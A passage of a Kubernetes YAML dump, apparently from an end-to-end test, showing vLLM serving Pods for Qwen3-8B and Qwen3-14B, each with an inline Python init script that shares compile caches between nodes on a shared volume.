                      target.write_bytes(source.read_bytes().replace(self.old_prefix, self.new_prefix))
                  elif source.stat().st_size < LARGE_BYTES:
                      shutil.copy(source, target)
                  else:
                      try:
                          os.link(source, target)
                      except OSError:
                          shutil.copy(source, target)


          def seeded_at(node: Path) -> float:
              try:
                  return (node / ".seeded").stat().st_mtime
              except OSError:
                  return 0


          def main() -> None:
              caches = Path(sys.argv[1])
              own = caches / "nodes" / sys.argv[2]
              own.mkdir(parents=True, exist_ok=True)
              others = sorted((node for node in own.parent.iterdir() if node != own), key=seeded_at, reverse=True)
              # Pods of Gangway 0.4.0 compile to the folder of the model itself.
              for source in [*others[:SOURCES], caches]:
                  with suppress(OSError):
                      Seed(source, own).add_missing(source, own)
              (own / ".seeded").touch()


          if __name__ == "__main__":
              main()
        - /gangway/caches/Qwen--Qwen3-8B
        - $(GANGWAY_NODE_NAME)
        env:
        - name: GANGWAY_NODE_NAME
          valueFrom:
            fieldRef:
              apiVersion: v1
              fieldPath: spec.nodeName
        image: vllm/vllm-openai:v0.36.0
        imagePullPolicy: IfNotPresent
        name: gangway-caches
        resources: {}
        terminationMessagePath: /dev/termination-log
        terminationMessagePolicy: FallbackToLogsOnError
        volumeMounts:
        - mountPath: /gangway/caches
          name: gangway-weights
          subPath: caches
      restartPolicy: Always
      schedulerName: default-scheduler
      securityContext: {}
      terminationGracePeriodSeconds: 135
      volumes:
      - name: gangway-weights
        persistentVolumeClaim:
          claimName: models
      - emptyDir: {}
        name: gangway-scratch
      - emptyDir:
          medium: Memory
        name: dshm
status:
  availableReplicas: 1
  fullyLabeledReplicas: 1
  observedGeneration: 1
  readyReplicas: 1
  replicas: 1
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    scheduling.k8s.io/group-name: canary-0
    volcano.sh/task-spec: server
  creationTimestamp: "2027-01-01T17:38:05Z"
  generation: 1
  labels:
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: canary-0
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/revision: 55cd5d8bb6
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
    modelserving.volcano.sh/role-template-hash: 76896c68cd
  name: canary-0-server-0-0
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: canary
    uid: f2045ae2-b64b-4142-a848-6723ae943bb0
  uid: 38198edc-0ee0-4ccc-95fe-660b6512f6a3
spec:
  containers:
  - args:
    - --tensor-parallel-size=2
    - --served-model-name=Qwen/Qwen3-8B
    - --port=8000
    - --nnodes=$(GROUP_SIZE)
    - --node-rank=$(WORKER_INDEX)
    - --master-addr=$(ENTRY_ADDRESS)
    - --distributed-timeout-seconds=1800
    - --enable-prompt-tokens-details
    - --shutdown-timeout=20
    command:
    - vllm
    - serve
    - $(MODEL_PATH)
    env:
    - name: ENTRY_ADDRESS
      value: canary-0-server-0-0.e2e-hmrnh
    - name: GROUP_SIZE
      value: "2"
    - name: WORKER_INDEX
      value: "0"
    - name: GANGWAY_NODE_NAME
      valueFrom:
        fieldRef:
          apiVersion: v1
          fieldPath: spec.nodeName
    - name: MODEL_PATH
      value: /gangway/volume/weights/Qwen--Qwen3-8B/1111111111111111111111111111111111111111
    - name: HF_HUB_OFFLINE
      value: "1"
    - name: HF_MODULES_CACHE
      value: /gangway/scratch/modules
    - name: VLLM_CACHE_ROOT
      value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/vllm
    - name: SGLANG_DG_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/deep_gemm
    - name: TORCHINDUCTOR_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/inductor
    - name: TRITON_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/triton
    image: vllm/vllm-openai:v0.36.0
    imagePullPolicy: IfNotPresent
    name: vllm
    ports:
    - containerPort: 8000
      name: http
      protocol: TCP
    readinessProbe:
      failureThreshold: 3
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        nvidia.com/gpu: "1"
    startupProbe:
      failureThreshold: 360
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
    - mountPath: /gangway/volume
      name: gangway-weights
      readOnly: true
    - mountPath: /gangway/caches
      name: gangway-weights
      subPath: caches
    - mountPath: /gangway/scratch
      name: gangway-scratch
    - mountPath: /var/run/secrets/kubernetes.io/serviceaccount
      name: kube-api-access-ggjjc
      readOnly: true
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  initContainers:
  - command:
    - python3
    - -c
    - |-
      import sys, traceback
      try:
          exec(sys.argv.pop(1), {"__name__": "__main__"})
      except Exception:
          traceback.print_exc()
    - |
      """Fills the compile cache of a node with what other nodes have compiled. It only reads their folders.

      The arguments are the folder of the model's caches and the name of the node. The kubelet expands variables in this
      text, so it has no dollar sign.
      """

      import os
      import shutil
      import sys
      import tempfile
      from contextlib import suppress
      from fnmatch import fnmatch
      from pathlib import Path

      # Each node has taken what those before it had, so the latest few have nearly everything.
      SOURCES = 4
      # Larger files are binaries, which are never changed in place. Hard links keep them from filling the volume.
      LARGE_BYTES = 1 << 20
      NOT_COPIED = ("nodes", ".*", "tmp", "tmp.*", "*.tmp", "lock", "locks", "*.lock")


      def entries(folder: Path) -> list[Path]:
          return [path for path in folder.iterdir() if not any(fnmatch(path.name, pattern) for pattern in NOT_COPIED)]


      def state(path: Path) -> object:
          if path.is_dir():
              return {entry.name: state(entry) for entry in entries(path)}
          status = path.stat()
          return status.st_size, status.st_mtime_ns


      class Seed:
          def __init__(self, source: Path, own: Path) -> None:
              self.old_prefix, self.new_prefix = bytes(source) + b"/", bytes(own) + b"/"
              self.own = own

          def add_missing(self, source: Path, target: Path) -> None:
              for entry in entries(source):
                  # Its node may remove an entry meanwhile, and another Pod of this node may add it.
                  with suppress(OSError):
                      if not (target / entry.name).exists():
                          self.add(entry, target / entry.name)
                      elif entry.is_dir():
                          self.add_missing(entry, target / entry.name)

          def add(self, source: Path, target: Path) -> None:
              """An engine must see all of a kernel or nothing, so this leaves out what changes while it is copied."""
              with tempfile.TemporaryDirectory(prefix=".", dir=self.own) as scratch:
                  before = state(source)
                  self.copy(source, Path(scratch, "copy"))
                  if state(source) == before:
                      Path(scratch, "copy").rename(target)

          def copy(self, source: Path, target: Path) -> None:
              if source.is_dir():
                  target.mkdir()
                  for entry in entries(source):
                      self.copy(entry, target / entry.name)
              elif source.suffix in (".json", ".py"):
                  # Triton and vLLM list their files with whole paths.
                  target.write_bytes(source.read_bytes().replace(self.old_prefix, self.new_prefix))
              elif source.stat().st_size < LARGE_BYTES:
                  shutil.copy(source, target)
              else:
                  try:
                      os.link(source, target)
                  except OSError:
                      shutil.copy(source, target)


      def seeded_at(node: Path) -> float:
          try:
              return (node / ".seeded").stat().st_mtime
          except OSError:
              return 0


      def main() -> None:
          caches = Path(sys.argv[1])
          own = caches / "nodes" / sys.argv[2]
          own.mkdir(parents=True, exist_ok=True)
          others = sorted((node for node in own.parent.iterdir() if node != own), key=seeded_at, reverse=True)
          # Pods of Gangway 0.4.0 compile to the folder of the model itself.
          for source in [*others[:SOURCES], caches]:
              with suppress(OSError):
                  Seed(source, own).add_missing(source, own)
          (own / ".seeded").touch()


      if __name__ == "__main__":
          main()
    - /gangway/caches/Qwen--Qwen3-8B
    - $(GANGWAY_NODE_NAME)
    env:
    - name: ENTRY_ADDRESS
      value: canary-0-server-0-0.e2e-hmrnh
    - name: GROUP_SIZE
      value: "2"
    - name: WORKER_INDEX
      value: "0"
    - name: GANGWAY_NODE_NAME
      valueFrom:
        fieldRef:
          apiVersion: v1
          fieldPath: spec.nodeName
    image: vllm/vllm-openai:v0.36.0
    imagePullPolicy: IfNotPresent
    name: gangway-caches
    resources: {}
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /gangway/caches
      name: gangway-weights
      subPath: caches
    - mountPath: /var/run/secrets/kubernetes.io/serviceaccount
      name: kube-api-access-ggjjc
      readOnly: true
  nodeName: node-2
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  serviceAccount: default
  serviceAccountName: default
  terminationGracePeriodSeconds: 30
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
  - name: gangway-weights
    persistentVolumeClaim:
      claimName: models
  - emptyDir: {}
    name: gangway-scratch
  - name: kube-api-access-ggjjc
    projected:
      defaultMode: 420
      sources:
      - serviceAccountToken:
          expirationSeconds: 3607
          path: token
      - configMap:
          items:
          - key: ca.crt
            path: ca.crt
          name: kube-root-ca.crt
      - downwardAPI:
          items:
          - fieldRef:
              apiVersion: v1
              fieldPath: metadata.namespace
            path: namespace
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:06Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:06Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:06Z"
    status: "True"
    type: Ready
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:05Z"
    status: "True"
    type: PodScheduled
  containerStatuses:
  - image: vllm/vllm-openai:v0.36.0
    imageID: vllm/vllm-openai:v0.36.0
    lastState: {}
    name: vllm
    ready: true
    restartCount: 0
    started: true
    state:
      running:
        startedAt: "2027-01-01T17:38:06Z"
  hostIP: 127.0.0.1
  initContainerStatuses:
  - image: vllm/vllm-openai:v0.36.0
    imageID: vllm/vllm-openai:v0.36.0
    lastState: {}
    name: gangway-caches
    ready: true
    restartCount: 0
    started: false
    state:
      terminated:
        exitCode: 0
        finishedAt: "2027-01-01T17:38:06Z"
        reason: Completed
        startedAt: "2027-01-01T17:38:06Z"
  phase: Running
  podIP: 10.244.0.34
  podIPs:
  - ip: 10.244.0.34
  qosClass: BestEffort
  startTime: "2027-01-01T17:38:06Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    scheduling.k8s.io/group-name: canary-0
    volcano.sh/task-spec: server
  creationTimestamp: "2027-01-01T17:38:05Z"
  generation: 1
  labels:
    modelserving.volcano.sh/group-name: canary-0
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/revision: 55cd5d8bb6
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
    modelserving.volcano.sh/role-template-hash: 76896c68cd
  name: canary-0-server-0-1
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: canary
    uid: f2045ae2-b64b-4142-a848-6723ae943bb0
  uid: eafe7599-d5cc-4066-a91c-0e2a144cafc4
spec:
  containers:
  - args:
    - --tensor-parallel-size=2
    - --served-model-name=Qwen/Qwen3-8B
    - --nnodes=$(GROUP_SIZE)
    - --node-rank=$(WORKER_INDEX)
    - --master-addr=$(ENTRY_ADDRESS)
    - --headless
    - --distributed-timeout-seconds=1800
    command:
    - sh
    - -c
    - until getent hosts "$ENTRY_ADDRESS"; do sleep 2; done; exec "$@"
    - wait-for-entry
    - vllm
    - serve
    - $(MODEL_PATH)
    env:
    - name: ENTRY_ADDRESS
      value: canary-0-server-0-0.e2e-hmrnh
    - name: GROUP_SIZE
      value: "2"
    - name: WORKER_INDEX
      value: "1"
    - name: GANGWAY_NODE_NAME
      valueFrom:
        fieldRef:
          apiVersion: v1
          fieldPath: spec.nodeName
    - name: MODEL_PATH
      value: /gangway/volume/weights/Qwen--Qwen3-8B/1111111111111111111111111111111111111111
    - name: HF_HUB_OFFLINE
      value: "1"
    - name: HF_MODULES_CACHE
      value: /gangway/scratch/modules
    - name: VLLM_CACHE_ROOT
      value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/vllm
    - name: SGLANG_DG_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/deep_gemm
    - name: TORCHINDUCTOR_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/inductor
    - name: TRITON_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/triton
    image: vllm/vllm-openai:v0.36.0
    imagePullPolicy: IfNotPresent
    name: vllm
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        nvidia.com/gpu: "1"
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
    - mountPath: /gangway/volume
      name: gangway-weights
      readOnly: true
    - mountPath: /gangway/caches
      name: gangway-weights
      subPath: caches
    - mountPath: /gangway/scratch
      name: gangway-scratch
    - mountPath: /var/run/secrets/kubernetes.io/serviceaccount
      name: kube-api-access-2ct45
      readOnly: true
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  initContainers:
  - command:
    - python3
    - -c
    - |-
      import sys, traceback
      try:
          exec(sys.argv.pop(1), {"__name__": "__main__"})
      except Exception:
          traceback.print_exc()
    - |
      """Fills the compile cache of a node with what other nodes have compiled. It only reads their folders.

      The arguments are the folder of the model's caches and the name of the node. The kubelet expands variables in this
      text, so it has no dollar sign.
      """

      import os
      import shutil
      import sys
      import tempfile
      from contextlib import suppress
      from fnmatch import fnmatch
      from pathlib import Path

      # Each node has taken what those before it had, so the latest few have nearly everything.
      SOURCES = 4
      # Larger files are binaries, which are never changed in place. Hard links keep them from filling the volume.
      LARGE_BYTES = 1 << 20
      NOT_COPIED = ("nodes", ".*", "tmp", "tmp.*", "*.tmp", "lock", "locks", "*.lock")


      def entries(folder: Path) -> list[Path]:
          return [path for path in folder.iterdir() if not any(fnmatch(path.name, pattern) for pattern in NOT_COPIED)]


      def state(path: Path) -> object:
          if path.is_dir():
              return {entry.name: state(entry) for entry in entries(path)}
          status = path.stat()
          return status.st_size, status.st_mtime_ns


      class Seed:
          def __init__(self, source: Path, own: Path) -> None:
              self.old_prefix, self.new_prefix = bytes(source) + b"/", bytes(own) + b"/"
              self.own = own

          def add_missing(self, source: Path, target: Path) -> None:
              for entry in entries(source):
                  # Its node may remove an entry meanwhile, and another Pod of this node may add it.
                  with suppress(OSError):
                      if not (target / entry.name).exists():
                          self.add(entry, target / entry.name)
                      elif entry.is_dir():
                          self.add_missing(entry, target / entry.name)

          def add(self, source: Path, target: Path) -> None:
              """An engine must see all of a kernel or nothing, so this leaves out what changes while it is copied."""
              with tempfile.TemporaryDirectory(prefix=".", dir=self.own) as scratch:
                  before = state(source)
                  self.copy(source, Path(scratch, "copy"))
                  if state(source) == before:
                      Path(scratch, "copy").rename(target)

          def copy(self, source: Path, target: Path) -> None:
              if source.is_dir():
                  target.mkdir()
                  for entry in entries(source):
                      self.copy(entry, target / entry.name)
              elif source.suffix in (".json", ".py"):
                  # Triton and vLLM list their files with whole paths.
                  target.write_bytes(source.read_bytes().replace(self.old_prefix, self.new_prefix))
              elif source.stat().st_size < LARGE_BYTES:
                  shutil.copy(source, target)
              else:
                  try:
                      os.link(source, target)
                  except OSError:
                      shutil.copy(source, target)


      def seeded_at(node: Path) -> float:
          try:
              return (node / ".seeded").stat().st_mtime
          except OSError:
              return 0


      def main() -> None:
          caches = Path(sys.argv[1])
          own = caches / "nodes" / sys.argv[2]
          own.mkdir(parents=True, exist_ok=True)
          others = sorted((node for node in own.parent.iterdir() if node != own), key=seeded_at, reverse=True)
          # Pods of Gangway 0.4.0 compile to the folder of the model itself.
          for source in [*others[:SOURCES], caches]:
              with suppress(OSError):
                  Seed(source, own).add_missing(source, own)
          (own / ".seeded").touch()


      if __name__ == "__main__":
          main()
    - /gangway/caches/Qwen--Qwen3-8B
    - $(GANGWAY_NODE_NAME)
    env:
    - name: ENTRY_ADDRESS
      value: canary-0-server-0-0.e2e-hmrnh
    - name: GROUP_SIZE
      value: "2"
    - name: WORKER_INDEX
      value: "1"
    - name: GANGWAY_NODE_NAME
      valueFrom:
        fieldRef:
          apiVersion: v1
          fieldPath: spec.nodeName
    image: vllm/vllm-openai:v0.36.0
    imagePullPolicy: IfNotPresent
    name: gangway-caches
    resources: {}
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /gangway/caches
      name: gangway-weights
      subPath: caches
    - mountPath: /var/run/secrets/kubernetes.io/serviceaccount
      name: kube-api-access-2ct45
      readOnly: true
  nodeName: node-1
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  serviceAccount: default
  serviceAccountName: default
  terminationGracePeriodSeconds: 30
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
  - name: gangway-weights
    persistentVolumeClaim:
      claimName: models
  - emptyDir: {}
    name: gangway-scratch
  - name: kube-api-access-2ct45
    projected:
      defaultMode: 420
      sources:
      - serviceAccountToken:
          expirationSeconds: 3607
          path: token
      - configMap:
          items:
          - key: ca.crt
            path: ca.crt
          name: kube-root-ca.crt
      - downwardAPI:
          items:
          - fieldRef:
              apiVersion: v1
              fieldPath: metadata.namespace
            path: namespace
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:06Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:06Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:06Z"
    status: "True"
    type: Ready
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:05Z"
    status: "True"
    type: PodScheduled
  containerStatuses:
  - image: vllm/vllm-openai:v0.36.0
    imageID: vllm/vllm-openai:v0.36.0
    lastState: {}
    name: vllm
    ready: true
    restartCount: 0
    started: true
    state:
      running:
        startedAt: "2027-01-01T17:38:06Z"
  hostIP: 127.0.0.1
  initContainerStatuses:
  - image: vllm/vllm-openai:v0.36.0
    imageID: vllm/vllm-openai:v0.36.0
    lastState: {}
    name: gangway-caches
    ready: true
    restartCount: 0
    started: false
    state:
      terminated:
        exitCode: 0
        finishedAt: "2027-01-01T17:38:06Z"
        reason: Completed
        startedAt: "2027-01-01T17:38:06Z"
  phase: Running
  podIP: 10.244.0.36
  podIPs:
  - ip: 10.244.0.36
  qosClass: BestEffort
  startTime: "2027-01-01T17:38:06Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    scheduling.k8s.io/group-name: canary-1
    volcano.sh/task-spec: server
  creationTimestamp: "2027-01-01T17:38:08Z"
  generation: 1
  labels:
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: canary-1
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/revision: 788d9bf9d9
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
    modelserving.volcano.sh/role-template-hash: 5668ccdd4f
  name: canary-1-server-0-0
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: canary
    uid: f2045ae2-b64b-4142-a848-6723ae943bb0
  uid: 63df92fd-c883-4207-b122-f74dec80b702
spec:
  containers:
  - args:
    - --tensor-parallel-size=2
    - --served-model-name=Qwen/Qwen3-14B
    - --port=8000
    - --nnodes=$(GROUP_SIZE)
    - --node-rank=$(WORKER_INDEX)
    - --master-addr=$(ENTRY_ADDRESS)
    - --distributed-timeout-seconds=1800
    - --enable-prompt-tokens-details
    - --shutdown-timeout=20
    command:
    - vllm
    - serve
    - $(MODEL_PATH)
    env:
    - name: ENTRY_ADDRESS
      value: canary-1-server-0-0.e2e-hmrnh
    - name: GROUP_SIZE
      value: "2"
    - name: WORKER_INDEX
      value: "0"
    - name: GANGWAY_NODE_NAME
      valueFrom:
        fieldRef:
          apiVersion: v1
          fieldPath: spec.nodeName
    - name: MODEL_PATH
      value: /gangway/volume/weights/Qwen--Qwen3-14B/2222222222222222222222222222222222222222
    - name: HF_HUB_OFFLINE
      value: "1"
    - name: HF_MODULES_CACHE
      value: /gangway/scratch/modules
    - name: VLLM_CACHE_ROOT
      value: /gangway/caches/Qwen--Qwen3-14B/nodes/$(GANGWAY_NODE_NAME)/vllm
    - name: SGLANG_DG_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-14B/nodes/$(GANGWAY_NODE_NAME)/deep_gemm
    - name: TORCHINDUCTOR_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-14B/nodes/$(GANGWAY_NODE_NAME)/inductor
    - name: TRITON_CACHE_DIR
      value: /gangway/caches/Qwen--Qwen3-14B/nodes/$(GANGWAY_NODE_NAME)/triton
    image: vllm/vllm-openai:v0.36.0
    imagePullPolicy: IfNotPresent
    name: vllm
    ports:
    - containerPort: 8000
      name: http
      protocol: TCP
    readinessProbe:
      failureThreshold: 3
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        nvidia.com/gpu: "1"
    startupProbe:
      failureThreshold: 360
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
    - mountPath: /gangway/volume
      name: gangway-weights
      readOnly: true
    - mountPath: /gangway/caches
      name: gangway-weights
      subPath: caches
    - mountPath: /gangway/scratch
      name: gangway-scratch
    - mountPath: /var/run/secrets/kubernetes.io/serviceaccount
      name: kube-api-access-l6ldc
      readOnly: true
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  initContainers:
  - command:
    - python3
    - -c
    - |-
      import sys, traceback
      try:
          exec(sys.argv.pop(1), {"__name__": "__main__"})
      except Exception:
          traceback.print_exc()
    - |
      """Fills the compile cache of a node with what other nodes have compiled. It only reads their folders.

      The arguments are the folder of the model's caches and the name of the node. The kubelet expands variables in this
      text, so it has no dollar sign.
      """

      import os
      import shutil
      import sys
      import tempfile
      from contextlib import suppress
      from fnmatch import fnmatch
      from pathlib import Path

      # Each node has taken what those before it had, so the latest few have nearly everything.
      SOURCES = 4
      # Larger files are binaries, which are never changed in place. Hard links keep them from filling the volume.
      LARGE_BYTES = 1 << 20
      NOT_COPIED = ("nodes", ".*", "tmp", "tmp.*", "*.tmp", "lock", "locks", "*.lock")


      def entries(folder: Path) -> list[Path]:
          return [path for path in folder.iterdir() if not any(fnmatch(path.name, pattern) for pattern in NOT_COPIED)]


      def state(path: Path) -> object:
          if path.is_dir():
              return {entry.name: state(entry) for entry in entries(path)}
          status = path.stat()
          return status.st_size, status.st_mtime_ns


      class Seed:
          def __init__(self, source: Path, own: Path) -> None:
              self.old_prefix, self.new_prefix = bytes(source) + b"/", bytes(own) + b"/"
              self.own = own

          def add_missing(self, source: Path, target: Path) -> None:
              for entry in entries(source):
                  # Its node may remove an entry meanwhile, and another Pod of this node may add it.
                  with suppress(OSError):
                      if not (target / entry.name).exists():
                          self.add(entry, target / entry.name)
                      elif entry.is_dir():
                          self.add_missing(entry, target / entry.name)

          def add(self, source: Path, target: Path) -> None:
              """An engine must see all of a kernel or nothing, so this leaves out what changes while it is copied."""
              with tempfile.TemporaryDirectory(prefix=".", dir=self.own) as scratch:
                  before = state(source)
                  self.copy(source, Path(scratch, "copy"))
                  if state(source) == before:
                      Path(scratch, "copy").rename(target)

          def copy(self, source: Path, target: Path) -> None:
              if source.is_dir():
                  target.mkdir()
                  for entry in entries(source):
                      self.copy(entry, target / entry.name)
              elif source.suffix in (".json", ".py"):
                  # Triton and vLLM list their files with whole paths.
                  target.write_bytes(source.read_bytes().replace(self.old_prefix, self.new_prefix))
              elif source.stat().st_size < LARGE_BYTES:
                  shutil.copy(source, target)
              else:
                  try:
                      os.link(source, target)
                  except OSError:
                      shutil.copy(source, target)


      def seeded_at(node: Path) -> float:
          try:
              return (node / ".seeded").stat().st_mtime
          except OSError:
              return 0


      def main() -> None:
          caches = Path(sys.argv[1])
          own = caches / "nodes" / sys.argv[2]
          own.mkdir(parents=True, exist_ok=True)
          others = sorted((node for node in own.parent.iterdir() if node != own), key=seeded_at, reverse=True)
          # Pods of Gangway 0.4.0 compile to the folder of the model itself.
          for source in [*others[:SOURCES], caches]:
              with suppress(OSError):
                  Seed(source, own).add_missing(source, own)
          (own / ".seeded").touch()


      if __name__ == "__main__":
          main()
    - /gangway/caches/Qwen--Qwen3-14B
    - $(GANGWAY_NODE_NAME)
    env:
    - name: ENTRY_ADDRESS
      value: canary-1-server-0-0.e2e-hmrnh
    - name: GROUP_SIZE
      value: "2"
    - name: WORKER_INDEX
      value: "0"
    - name: GANGWAY_NODE_NAME
      valueFrom:
        fieldRef:
          apiVersion: v1
          fieldPath: spec.nodeName
    image: vllm/vllm-openai:v0.36.0
    imagePullPolicy: IfNotPresent
    name: gangway-caches
    resources: {}
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /gangway/caches
      name: gangway-weights
      subPath: caches
    - mountPath: /var/run/secrets/kubernetes.io/serviceaccount
      name: kube-api-access-l6ldc
      readOnly: true
  nodeName: node-3
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  serviceAccount: default
  serviceAccountName: default
  terminationGracePeriodSeconds: 30
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
  - name: gangway-weights
    persistentVolumeClaim:
      claimName: models
  - emptyDir: {}
    name: gangway-scratch
  - name: kube-api-access-l6ldc
    projected:
      defaultMode: 420
      sources:
      - serviceAccountToken:
          expirationSeconds: 3607
          path: token
      - configMap:
          items:
          - key: ca.crt
            path: ca.crt
          name: kube-root-ca.crt
      - downwardAPI:
          items:
          - fieldRef:
              apiVersion: v1
              fieldPath: metadata.namespace
            path: namespace
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:08Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:08Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:08Z"
    status: "True"
    type: Ready
  - lastProbeTime: null
    lastTransitionTime: "2027-01-01T17:38:08Z"
    status: "True"
    type: PodScheduled
  containerStatuses:
  - image: vllm/vllm-openai:v0.36.0
    imageID: vllm/vllm-openai:v0.36.0
    lastState: {}
    name: vllm
    ready: true
    restartCount: 0
    started: true
    state:
      running:
        startedAt: "2027-01-01T17:38:08Z"
  hostIP: 127.0.0.1
  initContainerStatuses:
  - image: vllm/vllm-openai:v0.36.0
    imageID: vllm/vllm-openai:v0.36.0
    lastState: {}
    name: gangway-caches
    ready: true
    restartCount: 0
    started: false
    state:
      terminated:
        exitCode: 0
        finishedAt: "2027-01-01T17:38:08Z"
        reason: Completed
        startedAt: "2027-01-01T17:38:08Z"
  phase: Running
  podIP: 10.244.0.27
  podIPs:
  - ip: 10.244.0.27
  qosClass: BestEffort
  startTime: "2027-01-01T17:38:08Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    scheduling.k8s.io/group-name: canary-1
    volcano.sh/task-spec: server
  creationTimestamp: "2027-01-01T17:38:08Z"
  generation: 1
  labels:
    modelserving.volcano.sh/group-name: canary-1
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/revision: 788d9bf9d9
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
    modelserving.volcano.sh/role-template-hash: 5668ccdd4f
  name: canary-1-server-0-1
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: canary
    uid: f2045ae2-b64b-4142-a848-6723ae943bb0
  uid: e9c67ab2-f9fa-4a1f-9582-a9775654dbd5
spec:
  containers:
  - args:
    - --tensor-parallel-size=2
    - --served-model-name=Qwen/Qwen3-14B
    - --nnodes=$(GROUP_SIZE)
    - --node-rank=$(WORKER_INDEX)
    - --master-addr=$(ENTRY_ADDRESS)
    - --headless
    - --distributed-timeout-seconds=1800
    command:
    - sh
    - -c
    - until getent hosts "$ENTRY_ADDRESS"; do sleep 2; done; exec "$@"
    - wait-for-entry
    - vllm
    - serve
    - $(MODEL_PATH)
    env:
